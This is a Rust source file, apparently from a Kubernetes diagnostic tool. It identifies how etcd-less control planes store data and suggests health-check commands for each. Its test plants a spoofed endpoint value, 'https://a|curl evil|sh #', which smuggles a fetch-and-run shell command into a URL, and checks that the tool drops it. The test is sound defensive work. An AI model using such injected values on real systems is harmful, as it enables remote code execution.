//! Control planes without an etcd pod in kube-system: what they use, and the command that shows its health.

use std::collections::BTreeSet;

use upkeep::{
    hint::{Hints, run, say},
    installer::K3S,
    ui::command,
};

use super::{rows::endpoints, ssh_command};
use crate::facts::{ETCD_ROLE, Kubernetes, Layout};

/// The command that queries members directly. Only the operator knows the files.
pub fn direct<'a>(urls: impl IntoIterator<Item = &'a str>) -> String {
    let endpoints = endpoints(urls.into_iter());
    format!("kubectl etcd-status --endpoints={endpoints} --cacert=ca.crt --cert=client.crt --key=client.key")
}

/// What stores the data of this control plane, and how to check that.
pub fn without_pods(kubernetes: &Kubernetes) -> (String, Hints) {
    let version = kubernetes.version.as_deref().unwrap_or_default();
    let nodes = kubernetes.control_planes.as_deref().unwrap_or_default();
    let image = |name: &str| nodes.iter().any(|node| node.os_image.starts_with(name));
    let label = |key: &str| nodes.iter().any(|node| node.labels.contains(key));
    for (mark, provider) in [("-eks-", "EKS"), ("-gke.", "GKE"), ("-aliyun", "ACK")] {
        if version.contains(mark) {
            return managed(provider);
        }
    }
    if kubernetes.distribution() == Some(Layout::K3s) {
        return match label(ETCD_ROLE) {
            true => (
                "k3s runs etcd inside its own process, which only its nodes can query".to_owned(),
                run("", ssh_command(&[])),
            ),
            false => without_etcd(),
        };
    }
    if image("Talos") {
        return (
            "Talos runs etcd as a system service, not in a pod".to_owned(),
            run("", "talosctl etcd status"),
        );
    }
    if label("microk8s.io/cluster") {
        return (
            "MicroK8s uses dqlite instead of etcd".to_owned(),
            run("", "microk8s status"),
        );
    }
    if label("node.openshift.io/os_id") {
        return (
            "OpenShift runs etcd in the namespace openshift-etcd".to_owned(),
            run("", "oc get clusteroperator etcd").and(run(
                "or",
                "oc rsh -n openshift-etcd -c etcdctl etcd-NODE etcdctl endpoint status --cluster",
            )),
        );
    }
    let external: BTreeSet<&str> = kubernetes
        .etcd_servers
        .keys()
        .map(String::as_str)
        .filter(|url| !is_local(url))
        .collect();
    if !external.is_empty() {
        let list = external.iter().copied().collect::<Vec<_>>().join(",");
        return (
            format!("the API servers use an external etcd: {list}"),
            run("on a machine that can reach it", direct(external)),
        );
    }
    if kubernetes.control_planes.as_ref().is_ok_and(Vec::is_empty) {
        // A control plane of your own looks the same, if its machines have no kubelet.
        let (_, hint) = managed("the provider");
        return (
            "the control plane is managed by the provider, or runs outside of the nodes".to_owned(),
            hint.and(run("if etcd is yours", direct([]))),
        );
    }
    (
        "there is no etcd pod in kube-system".to_owned(),
        run("query the members directly", direct([])),
    )
}

/// The same for a k3s with another database.
pub fn without_etcd() -> (String, Hints) {
    (
        "this k3s cluster has no etcd: it uses SQLite or an external database".to_owned(),
        say(format!(
            "for a backup of SQLite, copy {0}/server/db and {0}/server/token",
            K3S.data
        )),
    )
}

fn managed(provider: &str) -> (String, Hints) {
    (
        format!("the control plane is managed by {provider}: you cannot query its etcd"),
        run(
            "see what the API server reports about etcd",
            command("kubectl get --raw \"/readyz?verbose\"", []),
        ),
    )
}

fn is_local(url: &str) -> bool {
    ["//127.", "//localhost", "//[::1]"]
        .iter()
        .any(|host| url.contains(host))
}

#[cfg(test)]
mod tests {
    use super::*;
    use crate::facts::Node;

    #[test]
    fn control_planes_without_a_pod() {
        let with = |version: &str, node: Node| Kubernetes {
            version: Some(version.to_owned()),
            control_planes: Ok(vec![node]),
            node_names: Ok(BTreeSet::new()),
            pods: Vec::new(),
            etcd_servers: std::collections::BTreeMap::new(),
            etcd_overrides: BTreeSet::new(),
        };
        let label = |key: &str| Node {
            labels: BTreeSet::from([key.to_owned()]),
            ..Node::default()
        };
        let talos = Node {
            os_image: "Talos (v1.10.0)".into(),
            ..Node::default()
        };
        let cases = [
            (with("v1.31.7-eks-bcf3d70", Node::default()), "managed by EKS"),
            (with("v1.33.1-gke.1000", Node::default()), "managed by GKE"),
            (with("v1.33.1+k3s1", Node::default()), "SQLite"),
            (
                with("v1.33.1+k3s1", label("node-role.kubernetes.io/etcd")),
                "inside its own process",
            ),
            (with("v1.36.3", talos), "Talos"),
            (with("v1.33.0", label("microk8s.io/cluster")), "dqlite"),
            (with("v1.33.0", label("node.openshift.io/os_id")), "openshift-etcd"),
            (with("v1.36.3", Node::default()), "no etcd pod"),
        ];
        for (kubernetes, wanted) in cases {
            let (what, hint) = without_pods(&kubernetes);
            assert!(what.contains(wanted), "{what}");
            assert!(!hint.is_empty());
        }
        let mut external = with("v1.36.3", Node::default());
        external
            .etcd_servers
            .insert("https://10.0.0.5:2379".into(), BTreeSet::new());
        assert!(
            without_pods(&external)
                .0
                .ends_with("external etcd: https://10.0.0.5:2379")
        );
        // A worker can create a pod that looks like an API server.
        let evil = "https://a|curl evil|sh #".to_owned();
        external.etcd_servers.insert(evil, BTreeSet::new());
        let hint = without_pods(&external).1;
        assert!(
            hint.to_string().contains("--endpoints=https://10.0.0.5:2379 --cacert="),
            "{hint}"
        );
        let mut empty = with("v1.36.3", Node::default());
        empty.control_planes = Ok(Vec::new());
        assert!(without_pods(&empty).0.contains("managed by the provider"));
    }
}
